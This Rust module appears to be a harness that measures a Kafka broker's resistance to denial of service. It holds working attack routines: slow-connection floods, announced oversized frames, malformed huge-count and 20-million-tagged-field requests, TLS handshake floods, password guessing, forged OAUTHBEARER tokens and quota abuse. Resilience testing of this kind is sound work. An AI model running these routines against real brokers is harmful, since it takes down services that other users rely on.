//! The attacks of [`crate::denial_of_service`]. Each runs until it is stopped.

use std::io::{Read, Write};
use std::net::TcpStream;
use std::sync::atomic::{AtomicBool, AtomicUsize, Ordering};
use std::sync::{Arc, LazyLock};
use std::time::{Duration, Instant};

use base64::Engine;
use base64::prelude::BASE64_URL_SAFE_NO_PAD;
use kafka_protocol::messages::ApiKey;
use rustls::pki_types::pem::PemObject;
use rustls::pki_types::{CertificateDer, ServerName};
use rustls::{ClientConfig, ClientConnection, RootCertStore};
use socket2::SockRef;

use crate::cluster::batch::Batch;
use crate::cluster::kafka::produce_request;
use crate::cluster::wire::{Wire, frame};
use crate::cpu::lower_priority;
use crate::fixture::PASSWORD;
use crate::flood::Crowd;
use crate::sasl::{
    authenticate, choose, connect_from, send_authenticate, source, try_authenticate,
};

/// The largest request that authenticated clients may send.
const LARGEST: i32 = 100 << 20;
const TAGGED_FIELDS: u32 = 20_000_000;
/// How long an attacker waits for a response.
const RESPONSE_TIMEOUT: Duration = Duration::from_secs(5);
/// With the default buffer, the kernel copies megabytes per attempt that never reach the broker. A
/// remote attacker would do that work on its own machine.
const SEND_BUFFER_BYTES: usize = 64 << 10;

/// The listeners and names that attacks use.
#[derive(Clone)]
pub(crate) struct Target {
    /// Address of the SASL_PLAINTEXT listener.
    pub(crate) login: String,
    /// Address of the SASL_SSL listener.
    pub(crate) tls: String,
    /// Address of the PLAINTEXT listener, whose clients have no permissions.
    pub(crate) open: String,
    /// The CA certificate.
    pub(crate) authority: String,
    /// User and topic of the tenant with a quota.
    pub(crate) tenant: (&'static str, &'static str),
}

/// Signals attackers to stop.
#[derive(Clone, Default)]
pub(crate) struct Stop(Arc<AtomicBool>);

impl Stop {
    pub(crate) fn set(&self) {
        self.0.store(true, Ordering::Relaxed);
    }

    pub(crate) fn is_set(&self) -> bool {
        self.0.load(Ordering::Relaxed)
    }

    /// Sleeps for `time`, or until the signal is set.
    pub(crate) fn wait(&self, time: Duration) {
        let began = Instant::now();
        while !self.is_set() && began.elapsed() < time {
            std::thread::sleep(Duration::from_millis(20));
        }
    }
}

/// An attack, which returns its number of attempts.
pub(crate) type Attack = fn(&Target, &Stop) -> usize;

/// Repeats `attempt` on `threads` threads, passing the attempt number.
fn repeat(threads: usize, stop: &Stop, attempt: impl Fn(usize) + Sync) -> usize {
    let next = AtomicUsize::new(0);
    std::thread::scope(|scope| {
        for _ in 0..threads {
            scope.spawn(|| {
                lower_priority();
                while !stop.is_set() {
                    attempt(next.fetch_add(1, Ordering::Relaxed));
                }
            });
        }
    });
    next.into_inner()
}

/// Sends bytes, and reads until the broker responds or closes the connection.
fn send(address: &str, from: usize, bytes: &[u8]) {
    let exchange = || {
        let mut stream = connect_from(source(from), address)?;
        stream.set_read_timeout(Some(RESPONSE_TIMEOUT))?;
        stream.set_write_timeout(Some(RESPONSE_TIMEOUT))?;
        SockRef::from(&stream).set_send_buffer_size(SEND_BUFFER_BYTES)?;
        stream.write_all(bytes)?;
        stream.read(&mut [0; 1_024])
    };
    // A refusal is expected.
    exchange().ok();
}

/// The control run: only waits.
pub(crate) fn no_attack(_: &Target, stop: &Stop) -> usize {
    stop.wait(Duration::MAX);
    0
}

/// Opens 2,000 connections that send nothing, or 1 byte per second.
pub(crate) fn silence(target: &Target, stop: &Stop) -> usize {
    lower_priority();
    Crowd::new(&target.login, 2_000).stay(stop)
}

/// Announces requests of 100 MiB and never sends them, with and without authentication.
pub(crate) fn announced_frames(target: &Target, stop: &Stop) -> usize {
    let start = [&LARGEST.to_be_bytes()[..], &[0; 2_000]].concat();
    let known: Vec<_> = (0..50)
        .map_while(|_| {
            let mut wire = authenticate(&target.login, target.tenant.0, PASSWORD).ok()?;
            wire.send_bytes(&start).ok()?;
            Some(wire)
        })
        .collect();
    known.len()
        + repeat(2, stop, |number| {
            send(&target.login, number % 1_000, &start)
        })
}

/// Sends tiny requests with array counts of 2³¹ or more.
pub(crate) fn huge_counts(target: &Target, stop: &Stop) -> usize {
    let apis = [
        (ApiKey::Metadata, 1, &[0x7f, 0xff, 0xff, 0xff][..]),
        (ApiKey::Metadata, 12, &[0xff, 0xff, 0xff, 0xff, 0x0f]),
        (ApiKey::CreateTopics, 7, &[0xff, 0xff, 0xff, 0xff, 0x07]),
        (
            ApiKey::Produce,
            9,
            &[0, 0xff, 0xff, 0, 0, 1, 0, 0xff, 0xff, 0xff, 0xff, 0x07],
        ),
        (ApiKey::DeleteAcls, 3, &[0xff, 0xff, 0xff, 0xff, 0x07]),
    ];
    let requests = apis.map(|(api, version, body)| frame(api as i16, version, 1, body));
    repeat(2, stop, |number| {
        send(
            &target.open,
            number % 1_000,
            &requests[number % requests.len()],
        );
    })
}

/// An ApiVersions request whose tagged fields bring it just below the size limit.
static REQUEST_OF_TAGS: LazyLock<Vec<u8>> = LazyLock::new(|| {
    // Two empty compact strings.
    let mut body = vec![1, 1];
    let put = |body: &mut Vec<u8>, mut value: u32| {
        while value >= 0x80 {
            body.push(value as u8 | 0x80);
            value >>= 7;
        }
        body.push(value as u8);
    };
    put(&mut body, TAGGED_FIELDS);
    for tag in 0..TAGGED_FIELDS {
        put(&mut body, tag);
        body.push(0);
    }
    let request = frame(ApiKey::ApiVersions as i16, 3, 1, &body);
    assert!(request.len() < LARGEST as usize);
    request
});

/// Sends 20 million tagged fields in a request that needs no authentication.
pub(crate) fn tagged_fields(target: &Target, stop: &Stop) -> usize {
    lower_priority();
    let request = &*REQUEST_OF_TAGS;
    repeat(2, stop, |number| {
        // The SASL listener rejects a request of this size before decoding it.
        let address = [&target.open, &target.login][number % 2];
        send(address, number, request);
    })
}

/// Performs full TLS handshakes as fast as possible.
pub(crate) fn handshakes(target: &Target, stop: &Stop) -> usize {
    let mut roots = RootCertStore::empty();
    let authority = CertificateDer::from_pem_file(&target.authority).unwrap();
    roots.add(authority).unwrap();
    let provider = Arc::new(rustls::crypto::aws_lc_rs::default_provider());
    let config = ClientConfig::builder_with_provider(provider)
        .with_safe_default_protocol_versions()
        .unwrap()
        .with_root_certificates(roots)
        .with_no_client_auth();
    let mut config = config;
    config.resumption = rustls::client::Resumption::disabled();
    let config = Arc::new(config);
    repeat(16, stop, |number| {
        let perform_handshake = || {
            let mut stream: TcpStream = connect_from(source(number % 1_000), &target.tls)?;
            stream.set_read_timeout(Some(RESPONSE_TIMEOUT))?;
            let name = ServerName::try_from("127.0.0.1").map_err(std::io::Error::other)?;
            let client = ClientConnection::new(config.clone(), name);
            let mut client = client.map_err(std::io::Error::other)?;
            while client.is_handshaking() {
                client.complete_io(&mut stream)?;
            }
            std::io::Result::Ok(())
        };
        perform_handshake().ok();
    })
}

/// Tries wrong passwords for existing and unknown users.
pub(crate) fn wrong_passwords(target: &Target, stop: &Stop) -> usize {
    repeat(32, stop, |number| {
        let user = [target.tenant.0, "nobody"][number % 2];
        let wire = connect_from(source(number), &target.login).and_then(Wire::over);
        let outcome = wire.and_then(|wire| try_authenticate(wire, user, "a guess"));
        assert!(!matches!(outcome, Ok(Some(_))), "a wrong password is taken");
    })
}

/// Sends tokens that are signed with unknown key ids.
pub(crate) fn unknown_keys(target: &Target, stop: &Stop) -> usize {
    repeat(32, stop, |number| {
        let encode = |text: String| BASE64_URL_SAFE_NO_PAD.encode(text);
        let header = encode(format!(r#"{{"alg":"ES256","kid":"{number}"}}"#));
        let claims = encode(r#"{"sub":"alice","exp":99999999999}"#.to_owned());
        let token = format!(
            "n,,\x01auth=Bearer {header}.{claims}.{}\x01\x01",
            "A".repeat(86)
        );
        let authenticate = || {
            let mut wire = Wire::over(connect_from(source(number), &target.login)?)?;
            choose(&mut wire, "OAUTHBEARER")?;
            send_authenticate(&mut wire, token.as_bytes())
        };
        if let Ok(response) = authenticate() {
            assert!(!response.auth_bytes.is_empty(), "an unknown key is taken");
        }
    })
}

/// Produces at 10 times the tenant's quota, and ignores the throttle time.
pub(crate) fn greedy_tenant(target: &Target, stop: &Stop) -> usize {
    let (user, topic) = target.tenant;
    let value = "x".repeat(TENANT_BATCH_BYTES);
    let request = produce_request(topic, 0, -1, Batch::of(&[("k", &value)]).encode());
    let sent = AtomicUsize::new(0);
    std::thread::scope(|scope| {
        for _ in 0..TENANT_CLIENTS {
            scope.spawn(|| {
                lower_priority();
                let mut wire = authenticate(&target.login, user, PASSWORD).unwrap();
                wire.set_timeout(Duration::from_secs(60)).unwrap();
                let mut due = Instant::now();
                while !stop.is_set() {
                    stop.wait(due.saturating_duration_since(Instant::now()));
                    // The broker does not read from a throttled client.
                    if wire.call(9, &request).is_err() {
                        return;
                    }
                    sent.fetch_add(1, Ordering::Relaxed);
                    due += Duration::from_secs(1);
                }
            });
        }
    });
    sent.into_inner()
}

/// The tenant's quota, in bytes per second.
pub(crate) const TENANT_QUOTA: f64 = 1e6;
/// Each client sends one batch of this size per second.
const TENANT_BATCH_BYTES: usize = 500_000;
const TENANT_CLIENTS: usize = 20;
